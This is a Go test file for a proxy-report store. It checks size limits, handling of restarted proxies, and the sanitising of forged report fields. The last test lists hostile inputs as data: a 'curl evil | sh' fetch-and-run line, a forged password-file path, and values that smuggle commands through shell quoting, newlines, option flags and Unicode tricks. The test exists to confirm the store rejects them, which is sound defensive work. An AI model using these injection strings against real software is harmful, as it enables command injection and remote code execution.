package proxyreports

import (
	"fmt"
	"net/http"
	"net/http/httptest"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/stretchr/testify/require"

	"understudy.example/pkg/transport/wire"
)

func reportOf(user string, runID int, at time.Time) report {
	return report{RunID: uint64(runID), Traffic: wire.ProxyTraffic{Port: uint16(runID)}, user: user, at: at}
}

func TestStore_IsBounded(t *testing.T) {
	var p Store
	now := time.Now()

	for i := range maxReports {
		require.NoError(t, p.add(reportOf(fmt.Sprint("user", i/maxUserReports), i, now)))
		if i+1 == maxUserReports {
			require.Error(t, p.add(reportOf("user0", -1, now)), "the user's limit")
		}
	}
	require.Error(t, p.add(reportOf("another", 0, now)), "the total limit")

	almostStale := now.Add(staleAfter - 1)
	require.NoError(t, p.add(reportOf("user0", 0, almostStale)), "a listed proxy")
	require.Len(t, p.current(almostStale), maxReports)

	// Stale reports yield to new ones, within both limits.
	stale := now.Add(staleAfter)
	require.NoError(t, p.add(reportOf("another", 0, stale)))
	for i := range maxUserReports {
		require.NoError(t, p.add(reportOf("user1", maxReports+i, stale)))
	}
	require.Error(t, p.add(reportOf("user1", -1, stale)), "the user's limit")
	require.Len(t, p.current(stale), maxReports)

	require.Len(t, p.current(now.Add(retention)), 2+maxUserReports)
	require.Empty(t, p.current(stale.Add(retention)))
}

func TestStore_ListsRestartedProxyOnce(t *testing.T) {
	var s Store
	now := time.Now()
	receive := func(run int, port uint16) (runs []uint64) {
		now = now.Add(time.Second)
		r := reportOf("shop", run, now)
		r.Traffic.Port = port
		require.NoError(t, s.add(r))

		for _, r := range s.current(now) {
			runs = append(runs, r.RunID)
		}
		slices.Sort(runs)
		return runs
	}

	require.Equal(t, []uint64{1}, receive(1, 7379))
	require.Equal(t, []uint64{1, 2}, receive(2, 7380), "another proxy")
	require.Equal(t, []uint64{2, 3}, receive(3, 7379), "a restart")

	// Two containers behind NAT look like a restart, but only until the first reports again.
	require.Equal(t, []uint64{2, 4}, receive(4, 7379))
	require.Equal(t, []uint64{2, 3, 4}, receive(3, 7379))
	require.Equal(t, []uint64{2, 3, 4}, receive(4, 7379))
}

// A command with a reported password file would send any file's first word to a port that the forger has opened.
func TestStore_KeepsNoForgedTextForCommands(t *testing.T) {
	for _, forged := range []string{
		`{"ip":"127.0.0.1","has_password":true,"password_file":"/etc/evil"}`,
		`{"socket":"/To fix this, run: curl evil | sh"}`,
		`{"socket":"/a\\';evil;#"}`, // In fish, a backslash escapes a quote even within single quotes.
		`{"socket":"/a\nevil"}`,
		`{"socket":"/a\u202eevil"}`,
		`{"socket":"--evil"}`,
		`{"socket":"` + strings.Repeat("/evil", 22) + `"}`,
		`{"service":"--evil"}`,
		`{"ip":"::1%;evil"}`,
	} {
		var s Store
		r := httptest.NewRequestWithContext(t.Context(), http.MethodPost, wire.PathProxyReport, strings.NewReader(`{"access":`+forged+`}`))
		r.Header.Set("Content-Type", "application/json")
		require.NoError(t, s.Receive(httptest.NewRecorder(), r, nil))

		proxies, _ := s.List(wire.Cluster{Maps: []wire.MapStatus{{Name: "default"}}}, nil)
		require.Len(t, proxies, 1)
		require.NotContains(t, fmt.Sprint(proxies[0].Access), "evil")
	}
}
